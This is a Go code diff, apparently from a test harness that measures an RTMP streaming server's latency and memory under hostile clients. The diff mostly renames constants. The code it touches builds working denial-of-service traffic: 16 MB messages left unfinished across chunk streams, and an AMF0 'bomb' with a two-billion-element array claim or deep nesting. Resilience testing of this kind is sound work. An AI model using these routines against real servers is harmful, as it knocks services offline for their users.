@@ -18,7 +18,7 @@ import (
 
 const (
 	attackerCount = 100
-	probeViewers  = 10
+	probeViewers  = 10 // viewers that measure the latency
 )
 
 // attack compares a stream's latency and the node's memory with and without hostile clients.
@@ -114,6 +114,9 @@ func rtmpHandshake() []byte {
 	return b
 }
 
+// RTMP's Set Chunk Size message has 4 bytes, and is sent on the chunk stream for control messages.
+const controlStream, setChunkSize = 2, 1
+
 // rtmpChunk returns the first chunk of a message (section 5.3.1), with a body that may be shorter
 // than the announced length. The header holds the chunk stream ID, a timestamp of 0, the length,
 // the message type (kind) and a message stream ID of 0.
@@ -124,16 +127,15 @@ func rtmpChunk(stream byte, kind byte, length int, body []byte) []byte {
 
 // sendUnfinishedMessages starts a 16 MB message on each chunk stream and completes none.
 func sendUnfinishedMessages(ctx context.Context, w io.Writer, _ *rand.Rand) error {
-	const size, video = 256 << 10, 9
-	// The handshake is followed by a Set Chunk Size message (chunk stream 2, type 1, 4 bytes).
-	b := append(rtmpHandshake(), rtmpChunk(2, 1, 4, binary.BigEndian.AppendUint32(nil, size))...)
+	const chunkSize, videoMessage = 256 << 10, 9
+	b := append(rtmpHandshake(), rtmpChunk(controlStream, setChunkSize, 4, binary.BigEndian.AppendUint32(nil, chunkSize))...)
 	if _, err := w.Write(b); err != nil {
 		return err
 	}
-	body := make([]byte, size)
+	body := make([]byte, chunkSize)
 	// Chunk stream 2 is for control messages, and 63 is the highest ID that fits in one byte.
 	for stream := byte(3); stream < 64; stream++ {
-		if _, err := w.Write(rtmpChunk(stream, video, 1<<24-1, body)); err != nil {
+		if _, err := w.Write(rtmpChunk(stream, videoMessage, 1<<24-1, body)); err != nil {
 			return err
 		}
 		if err := sleep(ctx, 250*time.Millisecond); err != nil {
@@ -146,7 +148,7 @@ func sendUnfinishedMessages(ctx context.Context, w io.Writer, _ *rand.Rand) erro
 // sendAMFBomb sends a connect command with either an array that claims two billion elements or
 // deeply nested arrays.
 func sendAMFBomb(_ context.Context, w io.Writer, random *rand.Rand) error {
-	const command = 20
+	const commandMessage = 20
 	body := amf0.Append(nil, "connect", 1.0)
 	if random.IntN(2) == 0 {
 		// In AMF0, 0x0a starts an array, and the next four bytes are its length.
@@ -157,8 +159,8 @@ func sendAMFBomb(_ context.Context, w io.Writer, random *rand.Rand) error {
 		}
 	}
 	// Set Chunk Size to the maximum, so that the command fits in one chunk.
-	b := append(rtmpHandshake(), rtmpChunk(2, 1, 4, []byte{0x7f, 0xff, 0xff, 0xff})...)
-	_, err := w.Write(append(b, rtmpChunk(3, command, len(body), body)...))
+	b := append(rtmpHandshake(), rtmpChunk(controlStream, setChunkSize, 4, []byte{0x7f, 0xff, 0xff, 0xff})...)
+	_, err := w.Write(append(b, rtmpChunk(3, commandMessage, len(body), body)...))
 	return err
 }
 
